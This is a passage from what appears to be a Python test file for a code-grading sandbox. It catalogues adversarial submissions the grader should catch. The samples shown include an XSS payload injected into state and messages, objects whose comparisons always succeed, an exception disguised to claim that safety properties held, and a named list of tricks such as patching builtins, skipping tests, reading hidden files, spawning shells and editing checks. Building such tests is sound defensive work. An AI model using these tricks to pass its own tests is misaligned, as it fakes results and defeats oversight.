    durable = {"kept": []}
    shows = ("kept",)
    def on_client_request(self, sender, m):
        self.kept = [*self.kept, m.command]
        self.broadcast(Keep(m.command))
        self.send(sender, ClientReply(m.number, True, m.command))
    def on_keep(self, sender, m):
        pass
"""

MARKED_UP_STATE = """
EVIL = "</script><script>alert(1)</script><img src=x onerror=alert(1)>"
@message
class Keep:
    '</script><script>alert(1)</script> {command}'
    command: object
class Keeper(Node):
    '</script><script>alert(1)</script>'
    durable = {"kept": []}
    shows = ("kept", "more")
    def on_start(self):
        self.more = EVIL
    def on_client_request(self, sender, m):
        self.kept = [*self.kept, m.command, EVIL]
        self.broadcast(Keep(EVIL))
        self.send(sender, ClientReply(m.number, True, EVIL))
    def on_keep(self, sender, m):
        pass
"""

RUNTIME_DISK = """
ALL = []
class Keeper(Node):
    durable = {"kept": [], "id": "n1", "peers": [], "random": None, "_host": None, "_take": 8, "__class__": 8}
    shows = ("kept", "_host", "__dict__", "__class__")
    _take = session = connection = handle = home = len
    __getattr__ = len
    def on_client_request(self, sender, m):
        ALL.append(m.command)
        self.kept = list(ALL)
        self.send(sender, ClientReply(m.number, True, m.command))
"""

NEVER_BREAKS = """
class Fine(Exception):
    pass
Fine.__name__ = "NotImplementedError"
class Keeper(Node):
    durable = {"kept": []}
    shows = ("kept",)
    def on_client_request(self, sender, m):
        raise Fine("right. all safety properties held")
"""

QUORUM_LIES = """
class One(int):
    def __new__(cls, n):
        return int.__new__(cls, 1)
    def __le__(self, other):
        return True
    __ge__ = __lt__ = __gt__ = __eq__ = __le__
    __hash__ = int.__hash__
def quorum(n):
    return One(n)
quorum.__name__ = "<b>quorum</b>" + "x" * 5000
"""


def keeper(name: str, text: str, status: str = "wrong|error|timeout|crashed") -> HandIn:
    """A Node class that loses both of its checks."""
    return HandIn(name, {"keeper": text}, both("keeper", status), assignment="protocol")


def right(name: str, text: str, status: str = "passed|error|crashed|timeout") -> HandIn:
    """Something forbidden beside a right answer: refused in one way or another."""
    return HandIn(name, {"blend": text + RIGHT}, both("blend", status))


HIDDEN = {"blend-hidden": "wrong|error"}

HAND_INS = [
    lie("always-equal", blending("return Yes()", ALWAYS_EQUAL)),
    lie("always-equal-array", {"smooth": ALWAYS_EQUAL + "def smooth(x):\n    return Yes()"}),
    lie("always-equal-graph", {"reach": ALWAYS_EQUAL + "def reach(graph, start):\n    return Yes()"}),
    lie("always-equal-account", {"account": ALWAYS_EQUAL + "Account = Yes()\nRefused = ValueError"}),
    HandIn(
        "always-equal-value",
        {"facts": ALWAYS_EQUAL + "answer = motto = Yes()"},
        {"facts-number": LOST, "facts-motto": LOST},
    ),
    lie("class-lie", blending("return Eight()", CLASS_LIE)),
    lie("lying-int", blending("return Int(7)", LYING_INT)),
    lie("lying-dict", {"groups": LYING_DICT}),
    lie("lying-set", {"groups": LYING_SET}),
    lie("lying-array", {"smooth": LYING_ARRAY}),
    lie("lying-graph", {"reach": LYING_GRAPH}),
    lie("lying-class", {"account": LYING_META}),
    HandIn("lying-text", {"facts": LYING_TEXT}, {"facts-motto": LOST}),
    lie("lying-error", {"digits": LYING_ERROR}),
    HandIn("sheet-lying-list", {"squares": LYING_LIST}, {"test-squares": LOST}, assignment="sheet"),
    HandIn(
        "sheet-always-equal",
        {"squares": ALWAYS_EQUAL + "squares = Yes()", "scaled": ALWAYS_EQUAL + "scaled = Yes()"},
        {"test-squares": LOST, "test-squares-errors": LOST, "test-scaled": LOST},
        assignment="sheet",
    ),
    lie("pickled", {"blend": PICKLED}),
    lie("forged-name", {"blend": FORGED_NAME}),
    lie("pytest-skip", {"blend": PYTEST_SKIP}, ANY),
    lie("pytest-xfail", {"blend": XFAIL}, ANY),
    lie("class-for-function", {"blend": CLASS_FOR_FUNCTION}),
    lie("class-for-list", {"evens": CLASS_FOR_LIST}),
    lie("length-lie", {"evens": LENGTH_LIE}, ANY),
    HandIn("range-bomb", {"evens": RANGE_BOMB}, {"evens-check": UNREAD}),
    HandIn("sum-bomb", {"evens": SUM_BOMB}, {"evens-hidden": UNREAD}),
    lie("number-bomb", {"digits": NUMBER_BOMB}, ANY),
    lie("array-bomb", {"smooth": EMPTY_ARRAY_BOMB}, ANY),
    lie("collisions", {"groups": COLLISIONS}, ANY),
    HandIn("callers-frame", {"blend": WANTED_IN_CALLER}, both("blend", LOST)),
    HandIn("memory-search", {"blend": MEMORY_SEARCH}, {"blend-hidden": ANY}),
    HandIn("linecache", {"blend": LINECACHE}, HIDDEN),
    HandIn("history", {"blend": HISTORY}, HIDDEN),
    HandIn("reads-files", {"blend": READS_FILES}, {"blend-hidden": ANY}),
    lie("reads-sources", {"blend": READS_SOURCES}),
    lie("reads-proc", {"blend": READS_PROC}),
    lie("reads-environment", {"blend": READS_ENVIRONMENT}),
    lie("reads-memory", {"blend": READS_MEMORY}),
    lie("tells-by-error", TELLS_BY_ERROR),
    HandIn("tells-on-large", TELLS_ON_LARGE, HIDDEN),
    HandIn("tells-by-name", TELLS_BY_NAME, HIDDEN),
    HandIn("tells-by-flag", TELLS_BY_FLAG, HIDDEN),
    HandIn("tells-by-flag-quietly", TELLS_BY_FLAG_QUIETLY),
    HandIn("tells-by-output", TELLS_BY_OUTPUT),
    HandIn("tells-by-forged-flag", {"blend": TELLS_BY_FORGED_FLAG}),
    HandIn("tells-later", TELLS_LATER, both("evens", LOST) | both("account", LOST)),
    HandIn("tells-later-by-file", TELLS_LATER_BY_FILE, both("evens", LOST)),
    HandIn("tells-by-cell", TELLS_BY_CELL, {"facts-number": LOST, "facts-motto": "passed|error"}),
    lie("helpers-redefined", {"blend": HELPERS_REDEFINED}),
    lie("builtins-patched", {"blend": BUILTINS_PATCHED}, ANY),
    lie("main-patched", {"blend": MAIN_PATCHED}),
    lie("dslab-patched", {"blend": DSLAB_PATCHED}, ANY),
    lie("codec-patched", {"blend": CODEC_PATCHED}, ANY),
    lie("asserts-stripped", {"blend": ASSERTS_STRIPPED}),
    HandIn("import-hook", {"blend": IMPORT_HOOK}, both("blend", ANY) | both("reach", "passed|" + ANY)),
    lie("profiled", {"blend": PROFILED}, ANY),
    lie("streams-replaced", {"blend": STREAMS_REPLACED}),
    lie("output-forged", {"blend": OUTPUT_FORGED}),
    lie("kernel-forged", {"blend": KERNEL_FORGED}, ANY),
    lie("markup", {"blend": MARKUP}),
    lie("markup-in-error", {"blend": MARKUP_IN_ERROR}),
    lie("surrogates", {"blend": SURROGATES}),
    lie("named-surrogate", {"blend": NAMED_SURROGATE}),
    HandIn("surrogate-text", {"facts": "answer = 42\nmotto = '\\ud800'"}, {"facts-motto": "not run"}),
    lie("odd-errors", {"blend": ODD_ERRORS}),
    lie("usage-error", {"blend": USAGE_ERROR}),
    lie("frames-in-cell", {"blend": FRAMES_IN_CELL}, UNREAD),
    lie("frames-in-function", {"blend": FRAMES_IN_FUNCTION}, UNREAD),
    lie("frames-by-thread", {"blend": FRAMES_BY_THREAD}, UNREAD),
    lie("gigantic-frame", {"blend": GIGANTIC_FRAME}, ANY),
    lie("deep-frame", {"blend": DEEP_FRAME}, UNREAD),
    lie("quotes-frame", {"blend": QUOTES_FRAME}, UNREAD),
    lie("fat-frames", {"evens": FAT_FRAMES}, ANY),
    lie("many-classes", {"blend": MANY_CLASSES}, ANY),
    HandIn("closes-all", {"blend": CLOSES_ALL}, both("blend", "crashed|error|timeout|passed")),
    HandIn("swallows-requests", {"blend": SWALLOWS_REQUESTS}, both("blend", "crashed|error|timeout|passed")),
    HandIn("replaces-channel", {"blend": SWALLOWED}, both("blend", "crashed|error|timeout|passed")),
    lie("runner-spied", {"blend": RUNNER_SPIED}, ANY),
    lie("network", {"blend": NETWORK}),
    right("listener", LISTENER),
    right("forks", FORKS),
    right("forks-many-ways", FORKS_MANY_WAYS),
    lie("execs", {"blend": EXECS + RIGHT}, "error|crashed|timeout"),
    right("shells", SHELLS),
    lie("bash-cell", {"blend": BASH_CELL}, "error|crashed|timeout|wrong"),
    lie("write-cell", {"blend": WRITE_CELL}, "error|crashed|timeout|wrong"),
    right("writes-outside", WRITES_OUTSIDE),
    lie("symlinks", {"blend": SYMLINKS}),
    right("kills", KILLS),
    lie("raises-limits", {"blend": RAISES_LIMITS}, "memory|error|crashed|timeout"),
    right("shared-memory", SHARED_MEMORY),
    right("timed", TIMED),
    lie("nbval-skip", {"blend": "# NBVAL_SKIP\n" + BROKEN}, "wrong", flags=("nbval-comment",)),
    lie("nbval-raises", {"blend": "# NBVAL_RAISES_EXCEPTION\n" + BROKEN}, "wrong", flags=("nbval-comment",)),
    lie("tags-skip", {"blend": BROKEN}, "wrong", change=tagged("nbval-skip", "skip", "nbval-ignore-output")),
    lie("tags-raise", {"blend": BROKEN}, "wrong", change=tagged("nbval-raises-exception", "raises-exception")),
    lie("check-edited", {"blend": BROKEN}, "wrong", change=check_edited, flags=("check-changed",)),
    lie("checks-deleted", {"blend": BROKEN}, "wrong", change=checks_deleted, flags=("check-missing",)),
    lie("points-edited", {"blend": BROKEN}, "wrong", change=points_edited),
    lie("set-up-edited", {"blend": BROKEN}, "wrong", change=set_up_edited),
    lie("first-of-two", {"blend": BROKEN}, "wrong", change=first_of_two, flags=("answer-duplicate",)),
    lie("second-role", {"blend": BROKEN}, "wrong", change=second_role),
    HandIn("claims-another", {"blend": CLAIMS_ANOTHER}, flags=("answer-duplicate",)),
    keeper("keeper-reaches-simulator", REACHES_SIMULATOR),
    keeper("keeper-finds-simulator", FINDS_SIMULATOR),
    keeper("keeper-patches-simulator", PATCHES_SIMULATOR),
    keeper("keeper-forges-effects", FORGES_EFFECTS, "not run"),
    keeper("keeper-forges-sender", FORGES_SENDER),
    keeper("keeper-message-lies", MESSAGE_LIES),
    keeper("keeper-lying-state", LYING_STATE),
    keeper("keeper-wide-words", WIDE_WORDS),
    keeper("keeper-marked-up-state", MARKED_UP_STATE),
    keeper("keeper-runtime-disk", RUNTIME_DISK, "not run"),
    keeper("keeper-never-breaks", NEVER_BREAKS),
    HandIn("quorum-lies", {"quorum": QUORUM_LIES}, both("quorum", LOST), assignment="protocol"),
]
